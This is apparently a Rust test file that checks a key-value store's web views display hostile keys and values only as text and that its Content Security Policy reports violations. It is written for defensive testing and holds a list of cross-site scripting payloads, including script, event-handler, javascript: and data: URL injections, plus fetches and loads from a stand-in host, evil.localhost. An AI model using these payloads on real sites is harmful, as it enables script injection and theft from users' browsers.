//! Keys and values that try to run as scripts in the reader's browser: every view shows them only as text.

use causeway_testkit::{Cluster, until};
use serde_json::{Value, json};

use super::driver::Browser;
use super::settle::encoded;

/// How many characters a view shows at first.
const SHOWN: usize = 160;

/// If the page takes one of these for more than text, it sets `ran`, opens a dialog, or contacts another origin.
const TEXTS: [&str; 16] = [
    "<script>window.ran='script'</script>",
    "\"><img src=x onerror=\"window.ran='img'\"><svg/onload=window.ran='svg'>",
    "</textarea></title></style><script src=//evil.localhost/x.js></script>",
    "' onmouseover='window.ran=\"attribute\"' autofocus onfocus='window.ran=\"focus\"' x='",
    "<iframe srcdoc=\"<script>parent.ran='srcdoc'</script>\"></iframe><iframe src=javascript:parent.ran='frame'></iframe>",
    "javascript:window.ran='address'//",
    "data:text/html,<script>opener.ran='data'</script>",
    "//evil.localhost/#<base href=//evil.localhost/><meta http-equiv=refresh content=\"0;url=//evil.localhost\">",
    "<link rel=stylesheet href=//evil.localhost/x.css><style>@import '//evil.localhost/y.css';</style>",
    "{{constructor.constructor('window.ran=1')()}}${window.ran=2}<%= ran=3 %>#{ran=4}",
    "<template><script>alert(1)</script></template><details open ontoggle=alert(2)>",
    "__proto__",
    "\u{0}\u{1}\u{7}\u{8}\u{1b}[31m\u{1b}]0;title\u{7}\u{7f}\u{85}\r\n\t two\u{2028}lines of text\u{2029}",
    "\u{202e}exe.\u{2066}txt\u{202d}\u{200f}\u{feff}\u{200b}<b>",
    "\u{e000}\u{fffe}\u{10ffff}🦀e\u{301}\u{489}\u{489}\u{489}",
    "%3Cscript%3Ewindow.ran='decoded'%3C/script%3E&lt;script&gt;&#60;script&#62;",
];

/// Records violations of the page's policy: each means that the page took a text for more.
const WATCH: &str = "window.breaches = []; \
                     addEventListener('securitypolicyviolation', ({ violatedDirective, blockedURI }) => window.breaches.push([violatedDirective, blockedURI]))";

/// A key, and the conflicting values that node0 and node2 wrote to it.
struct Stored {
    key: String,
    values: [String; 2],
}

/// Every text as a key, and as a value of either node; also long texts without a place for a line break.
fn all() -> Vec<Stored> {
    let text = |number: usize| TEXTS[number % TEXTS.len()].to_owned();
    let mut all: Vec<Stored> =
        (0..TEXTS.len()).map(|number| Stored { key: text(number), values: [text(number), text(number + 1)] }).collect();
    let values = ["<script>window.ran='long'</script>".repeat(20_000), "W".repeat(200_000)];
    all.push(Stored { key: "<b>".repeat(341), values });
    all
}

/// The part of a text that a view shows at first. All long texts here are ASCII.
fn shown(text: &str) -> String {
    if text.len() <= SHOWN || !text.is_ascii() { text.to_owned() } else { format!("{}…", &text[..SHOWN]) }
}

/// Returns a key with escapes for those characters in the keys of these tests that are not printable.
pub(super) fn readable(key: &str) -> String {
    const INVISIBLE: &str =
        "\u{200b}\u{200f}\u{2028}\u{2029}\u{202c}\u{202d}\u{202e}\u{2066}\u{e000}\u{feff}\u{fffe}\u{10ffff}";
    let escaped = |character: char| match character.is_control() || INVISIBLE.contains(character) {
        true => character.to_string().as_bytes().escape_ascii().to_string(),
        false => character.to_string(),
    };
    key.chars().map(escaped).collect()
}

/// A value with control characters is shown with escapes, like a key.
fn shown_value(value: &str) -> String {
    if value.contains('\0') { shown_key(value) } else { shown(value) }
}

fn shown_key(key: &str) -> String {
    shown(&readable(key))
}

/// Waits until the script returns these texts for `key`, in any order.
async fn until_shows(browser: &Browser, script: &str, key: &str, wanted: impl IntoIterator<Item = String>) {
    let mut wanted: Vec<String> = wanted.into_iter().collect();
    wanted.sort();
    let found = async || {
        let found: Value = browser.run(script, &[key]).await;
        let mut found: Vec<String> = serde_json::from_value(found).unwrap_or_default();
        found.sort();
        found
    };
    let shows = async || (found().await == wanted).then_some(());
    until(shows, async || format!("not {wanted:?} but {:?}", found().await)).await;
}

/// Triggers the events of a mouse and a keyboard, and checks that the page took nothing for more than text.
async fn assert_only_text(browser: &Browser, origin: &str) {
    let stir = "for (const found of document.querySelectorAll('*')) \
                for (const name of ['mouseover', 'mouseenter', 'focus', 'load', 'error', 'toggle']) found.dispatchEvent(new Event(name)); \
                return [window.ran ?? null, window.breaches ?? null, document.querySelectorAll('script, iframe, img, style, base, template, bdi *').length, \
                [...document.links].filter((link) => link.origin !== location.origin).map((link) => link.href), location.origin]";
    let found = browser.run(stir, &[]).await;
    // The page has two scripts of its own.
    assert_eq!(found, json!([null, [], 2, [], origin]));
    for url in browser.requested().await {
        assert!(url.starts_with(origin) || url == "about:blank", "it asked {url}");
    }
    browser.assert_no_errors().await;
}

/// Checks that whatever follows a text on its line is shown after it and from left to right, whatever the text's
/// direction.
async fn assert_in_order(browser: &Browser, behind: &str) {
    let script = "const strayed = []; \
                  for (const text of document.querySelectorAll(arguments[0])) { \
                    for (let next = text.nextSibling; next; next = next.nextSibling) { \
                      const node = next.nodeType === Node.TEXT_NODE ? next : next.firstChild; \
                      if (node?.nodeType !== Node.TEXT_NODE || next.nodeName === 'BDI') continue; \
                      const range = document.createRange(); range.selectNodeContents(node); \
                      const letters = [...node.data].map((_, at) => { range.setStart(node, at); range.setEnd(node, at + 1); return range.getBoundingClientRect() }); \
                      const lines = [...text.getClientRects(), ...[...text.querySelectorAll('bdi')].flatMap((inner) => [...inner.getClientRects()])]; \
                      const before = lines.filter((line) => line.width && line.bottom > letters[0].top && line.top < letters[0].bottom); \
                      const isOrdered = letters.every((letter, at) => !at || letter.top > letters[at - 1].top || letter.left >= letters[at - 1].left); \
                      if (!isOrdered || before.some((line) => line.right > letters[0].right + 1)) strayed.push([text.textContent, node.data]); \
                    } \
                  } \
                  return strayed";
    assert_eq!(browser.run(script, &[behind]).await, json!([]), "of {behind}");
}

/// A browser that records policy violations in every page.
async fn watching() -> Browser {
    let browser = Browser::start().await;
    browser.run_in_every_page(WATCH).await;
    browser
}

/// Writes both values of every key, and waits until all nodes have them.
async fn store(cluster: &Cluster, all: &[Stored]) {
    cluster.cut_all();
    for Stored { key, values } in all {
        for (node, value) in [(0, &values[0]), (2, &values[1])] {
            cluster.api(node).set(key, value).await;
        }
    }
    cluster.heal();
    cluster.until_equal(2 * all.len() as u64).await;
}

#[tokio::test(flavor = "multi_thread")]
#[ignore = "needs Chromium"]
async fn every_view_shows_keys_and_values_as_text() {
    let browser = watching().await;
    let cluster = Cluster::linked().await;
    let all = all();
    store(&cluster, &all).await;
    let node = &cluster.nodes[0];
    let origin = node.api.url("");
    let keys = || all.iter().map(|stored| shown_key(&stored.key));

    browser.open(node, "/").await;
    browser.until(".finding", &format!("{} keys have conflicting values", all.len())).await;
    browser.until_unfolded(".finding a.key", TEXTS[1]).await;
    browser.pictures("scripts-findings").await;
    assert_only_text(&browser, &origin).await;

    browser.open(node, "/#/keys").await;
    let listed = "return [...document.querySelectorAll('.key-list a.key')].map((link) => link.textContent)";
    until_shows(&browser, listed, "", keys()).await;
    browser.until(".key-list tr:last-child", "2 values").await;
    assert_in_order(&browser, ".key-list a.key").await;
    browser.pictures("scripts-keys").await;
    assert_only_text(&browser, &origin).await;

    let held = "return document.querySelector('.one h2').textContent.startsWith(arguments[0]) && \
                [...document.querySelectorAll('.held')].map((held) => held.querySelector('bdi').textContent)";
    for Stored { key, values } in &all {
        browser.run("location.hash = `#/keys?key=${arguments[0]}`", &[&encoded(key)]).await;
        until_shows(&browser, held, &shown_key(key), values.iter().map(|value| shown_value(value))).await;
        browser.run("document.querySelectorAll('.held details').forEach((long) => long.open = true)", &[]).await;
        assert_only_text(&browser, &origin).await;
    }
    browser.pictures("scripts-long").await;

    browser.open(node, "/#/conflicts").await;
    let cards =
        "return [...document.querySelectorAll('.card')].map((card) => card.querySelector('h2 bdi').textContent)";
    until_shows(&browser, cards, "", keys()).await;
    let options = "return [...document.querySelectorAll('.card')].find((card) => card.querySelector('h2 bdi').textContent === arguments[0]) \
                   ?.querySelectorAll('.option label bdi:first-child').values().map((value) => value.textContent).toArray()";
    for Stored { key, values } in &all {
        until_shows(&browser, options, &shown_key(key), values.iter().map(|value| shown_value(value))).await;
    }
    assert_in_order(&browser, ".card h2 a.key").await;
    browser.pictures("scripts-conflicts").await;
    assert_only_text(&browser, &origin).await;
    browser.run("document.querySelector('.card input').click()", &[]).await;
    browser.click(".card button[type=submit]", "Resolve").await;
    browser.until("#announcement", "Resolved ").await;
    assert_only_text(&browser, &origin).await;
}

#[tokio::test(flavor = "multi_thread")]
#[ignore = "needs Chromium"]
async fn pending_writes_are_shown_as_text() {
    let browser = watching().await;
    let cluster = Cluster::linked().await;
    let node = &cluster.nodes[0];
    let origin = node.api.url("");
    let all = all();
    browser.open(node, "/#/feed").await;
    browser.until(".view", "Nothing yet.").await;
    cluster.isolate(2);
    let mut dots = Vec::new();
    for Stored { key, values } in &all {
        dots.push(node.api.set(key, &values[0]).await.dot());
    }
    let fed = "return [...document.querySelectorAll('.feed .entry')].flatMap((entry) => \
               [entry.querySelector('a.key').textContent, entry.querySelector('a.key ~ bdi, a.key ~ details bdi').textContent])";
    until_shows(
        &browser,
        fed,
        "",
        all.iter().flat_map(|Stored { key, values }| [shown_key(key), shown_value(&values[0])]),
    )
    .await;
    assert_in_order(&browser, ".feed a.key").await;
    browser.pictures("scripts-feed").await;
    assert_only_text(&browser, &origin).await;

    let of_receipt = "return [...document.querySelectorAll('.facts a.key')].map((link) => link.textContent)";
    for (Stored { key, .. }, dot) in all.iter().zip(&dots) {
        browser.run("location.hash = `#/write/${arguments[0]}`", &[dot]).await;
        until_shows(&browser, of_receipt, "", [shown_key(key)]).await;
        assert_only_text(&browser, &origin).await;
    }

    browser.open(node, "/").await;
    browser.until_unfolded(".heal summary", "Writes waiting for node2").await;
    browser.click(".heal summary", "Writes waiting for node2").await;
    let waiting = "return [...document.querySelectorAll('.heal a.key')].map((link) => link.textContent)";
    until_shows(&browser, waiting, "", all.iter().map(|stored| shown_key(&stored.key))).await;
    browser.pictures("scripts-waiting").await;
    assert_only_text(&browser, &origin).await;
}

/// A user can open an answer of the API as a page.
#[tokio::test(flavor = "multi_thread")]
#[ignore = "needs Chromium"]
async fn api_answers_do_not_run_as_pages() {
    let browser = watching().await;
    let cluster = Cluster::mesh().await;
    let node = &cluster.nodes[0];
    let origin = node.api.url("");
    for text in TEXTS {
        node.api.set(text, text).await;
    }
    for text in TEXTS {
        let text = encoded(text);
        for path in
            [format!("/read?key={text}"), format!("/read?key={text}&resolve=all"), format!("/read?{text}={text}")]
        {
            browser.open(node, &path).await;
            let kind = browser.run("return document.contentType", &[]).await;
            assert!(
                ["text/plain", "application/json", "application/problem+json"].contains(&kind.as_str().unwrap()),
                "{path}: {kind}"
            );
            let found = browser.run("return [window.ran ?? null, window.breaches, location.origin]", &[]).await;
            assert_eq!(found, json!([null, [], origin]), "{path}");
        }
    }
    for url in browser.requested().await {
        assert!(url.starts_with(&origin) || url == "about:blank", "it asked {url}");
    }
}

/// Proves that these tests notice a violation.
#[tokio::test(flavor = "multi_thread")]
#[ignore = "needs Chromium"]
async fn content_security_policy_blocks_injection() {
    let browser = watching().await;
    let cluster = Cluster::mesh().await;
    let node = &cluster.nodes[0];
    node.api.set("script", "window.ran = 'a value'").await;
    browser.open(node, "/").await;
    browser.until("#verdict", "All is well").await;
    let breaches = async |count: usize| {
        let noted =
            async || (browser.run("return window.breaches", &[]).await.as_array()?.len() >= count).then_some(());
        until(noted, async || browser.run("return window.breaches", &[]).await.to_string()).await;
    };
    for (number, attempt) in [
        "document.body.setAttribute('onclick', 'window.ran = 1'); document.body.click()",
        "document.body.insertAdjacentHTML('beforeend', '<b>')",
        "document.body.append(Object.assign(new Image(), { src: 'http://evil.localhost/x' }))",
        "fetch('http://evil.localhost/').catch(() => {})",
        "document.body.append(Object.assign(document.createElement('iframe'), { src: 'http://evil.localhost/' }))",
    ]
    .iter()
    .enumerate()
    {
        browser.run(&format!("try {{ {attempt} }} catch {{}}"), &[]).await;
        breaches(number + 1).await;
    }
    // A value has the page's own origin, but it is not a script.
    let value = "const done = arguments[0]; const element = document.createElement('script'); \
                 element.onload = () => done('loaded'); element.onerror = () => done('refused'); \
                 try { element.src = '/read?key=script' } catch { done('refused') } document.head.append(element)";
    browser.run_until_done(value).await;
    assert_eq!(browser.run("return window.ran ?? null", &[]).await, Value::Null);
    assert!(browser.requested().await.iter().any(|url| url.contains("evil.localhost")), "a try is noticed too");
}
